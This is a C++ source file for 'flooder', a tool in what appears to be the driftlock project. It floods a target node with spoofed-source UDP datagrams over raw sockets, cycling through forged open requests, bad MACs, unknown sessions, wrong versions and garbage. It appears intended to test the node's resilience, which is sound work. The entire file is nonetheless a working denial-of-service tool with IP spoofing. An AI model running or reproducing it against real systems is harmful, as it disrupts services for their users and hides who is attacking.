// flooder: sends a node whatever may cost it something and is not signed, as fast as one processor
// can, from addresses that are not its own, until SIGTERM. It knows a client's id and a session's,
// as somebody does who listens on the network; it has no key. Prints what it sent.
//
//   flooder TARGET[:PORT] CLIENT_ID SESSION_ID FIRST_SOURCE SOURCES
#include <arpa/inet.h>
#include <netinet/ip.h>
#include <netinet/udp.h>
#include <sys/socket.h>
#include <unistd.h>

#include <algorithm>
#include <array>
#include <chrono>
#include <csignal>
#include <cstdio>
#include <cstdlib>
#include <cstring>
#include <random>
#include <string>
#include <vector>

#include "src/wire/wire.hpp"

namespace driftlock {
namespace {

// What each datagram is, by turns.
enum Attack { kOpen, kStrangersOpen, kBadMac, kNoSession, kOtherVersion, kGarbage, kAttacks };
constexpr std::array<const char*, kAttacks> kNames{"open",       "strangers_open", "bad_mac",
                                                   "no_session", "other_version",  "garbage"};
constexpr std::size_t kBatch = 60;  // a multiple of kAttacks
static_assert(kBatch % kAttacks == 0);

volatile std::sig_atomic_t stopping = 0;

struct Target {
  in_addr address{};
  std::uint16_t port = wire::kDefaultPort;
  std::uint64_t client_id = 0;
  std::uint64_t session_id = 0;
  std::uint32_t first_source = 0;
  std::uint32_t sources = 1;
};

[[noreturn]] void fail(const char* what) {
  std::perror(what);
  std::exit(1);
}

class Flooder {
 public:
  explicit Flooder(const Target& target) : target_(target) {
    if (socket_ < 0) fail("a raw socket");
    for (std::size_t i = 0; i < kBatch; ++i) {
      prepare(packets_[i], static_cast<Attack>(i % kAttacks));
      parts_[i] = {packets_[i].data(), kPacketBytes};
      msghdr& message = messages_[i].msg_hdr;
      message.msg_iov = &parts_[i];
      message.msg_iovlen = 1;
      message.msg_name = &to_;
      message.msg_namelen = sizeof(to_);
    }
    to_.sin_family = AF_INET;
    to_.sin_addr = target.address;
  }
  ~Flooder() { close(socket_); }
  Flooder(const Flooder&) = delete;
  Flooder& operator=(const Flooder&) = delete;

  std::uint64_t run() {
    std::uint64_t sent = 0;
    while (stopping == 0) {
      for (std::size_t i = 0; i < kBatch; ++i) vary(packets_[i], static_cast<Attack>(i % kAttacks));
      const int taken = sendmmsg(socket_, messages_.data(), kBatch, 0);
      if (taken > 0) sent += static_cast<std::uint64_t>(taken);
    }
    return sent;
  }

 private:
  static constexpr std::size_t kHeaderBytes = sizeof(iphdr) + sizeof(udphdr);
  static constexpr std::size_t kPacketBytes = kHeaderBytes + wire::kDatagramBytesMin;
  using Packet = std::array<std::uint8_t, kPacketBytes>;

  void prepare(Packet& packet, Attack attack) {
    iphdr ip{};  // the kernel fills in the checksum
    ip.version = 4;
    ip.ihl = sizeof(iphdr) / 4;
    ip.ttl = 64;
    ip.protocol = IPPROTO_UDP;
    ip.tot_len = htons(kPacketBytes);
    ip.daddr = target_.address.s_addr;
    udphdr udp{};  // without a checksum, as IPv4 allows
    udp.dest = htons(target_.port);
    udp.len = htons(sizeof(udphdr) + wire::kDatagramBytesMin);
    std::memcpy(packet.data(), &ip, sizeof(ip));
    std::memcpy(packet.data() + sizeof(ip), &udp, sizeof(udp));
    std::uint8_t* const payload = packet.data() + kHeaderBytes;
    for (std::size_t i = 0; i < wire::kDatagramBytesMin; ++i) {
      payload[i] = static_cast<std::uint8_t>(random_());
    }
    if (attack == kGarbage) return;
    wire::Header header;
    header.length = wire::kDatagramBytesMin;
    header.op_count = 1;
    if (attack == kOtherVersion) header.version = wire::kVersion + 1;
    wire::store(payload, header);
    const bool opens = attack == kOpen || attack == kStrangersOpen;
    wire::store(wire::record(payload, 0), opens ? wire::Op::kOpen : wire::Op::kAcquire);
  }

  // Every datagram has another sender and another nonce: none is the repeat of one before.
  void vary(Packet& packet, Attack attack) {
    const std::uint64_t number = random_();
    const std::uint32_t source =
        htonl(target_.first_source + static_cast<std::uint32_t>(number % target_.sources));
    std::memcpy(packet.data() + offsetof(iphdr, saddr), &source, sizeof(source));
    const auto port = static_cast<std::uint16_t>(number >> 32 | 1);
    std::memcpy(packet.data() + sizeof(iphdr), &port, sizeof(port));
    std::uint8_t* const payload = packet.data() + kHeaderBytes;
    if (attack == kGarbage) {
      std::memcpy(payload, &number, sizeof(number));
      return;
    }
    auto& header = wire::overlay<wire::Header>(payload);
    header.nonce = number;
    header.session_id = attack == kOpen     ? target_.client_id
                        : attack == kBadMac ? target_.session_id
                                            : number;
  }

  const Target target_;
  const int socket_ = socket(AF_INET, SOCK_RAW | SOCK_CLOEXEC, IPPROTO_RAW);
  std::mt19937_64 random_{20261217};
  sockaddr_in to_{};
  std::array<Packet, kBatch> packets_{};
  std::array<iovec, kBatch> parts_{};
  std::array<mmsghdr, kBatch> messages_{};
};

bool read_target(char** argv, Target& target) {
  std::string address = argv[1];
  const std::size_t colon = address.find(':');
  if (colon != std::string::npos) {
    target.port = static_cast<std::uint16_t>(std::atoi(address.c_str() + colon + 1));
    address.resize(colon);
  }
  target.client_id = std::strtoull(argv[2], nullptr, 10);
  target.session_id = std::strtoull(argv[3], nullptr, 10);
  in_addr first{};
  if (inet_pton(AF_INET, argv[4], &first) != 1) return false;
  target.first_source = ntohl(first.s_addr);
  target.sources = static_cast<std::uint32_t>(std::max(1, std::atoi(argv[5])));
  return inet_pton(AF_INET, address.c_str(), &target.address) == 1;
}

int flood(const Target& target) {
  std::signal(SIGTERM, [](int) { stopping = 1; });
  Flooder flooder(target);
  std::puts("flooding");
  std::fflush(stdout);
  const auto begin = std::chrono::steady_clock::now();
  const std::uint64_t sent = flooder.run();
  const std::chrono::duration<double> lasted = std::chrono::steady_clock::now() - begin;
  std::printf("sent %lu datagrams, %.0f a second, by turns:", sent,
              static_cast<double>(sent) / lasted.count());
  for (const char* name : kNames) std::printf(" %s", name);
  std::puts("");
  return 0;
}

}  // namespace
}  // namespace driftlock

int main(int argc, char** argv) {
  driftlock::Target target;
  if (argc != 6 || !driftlock::read_target(argv, target)) {
    std::fputs("usage: flooder TARGET[:PORT] CLIENT_ID SESSION_ID FIRST_SOURCE SOURCES\n", stderr);
    return 2;
  }
  return driftlock::flood(target);
}
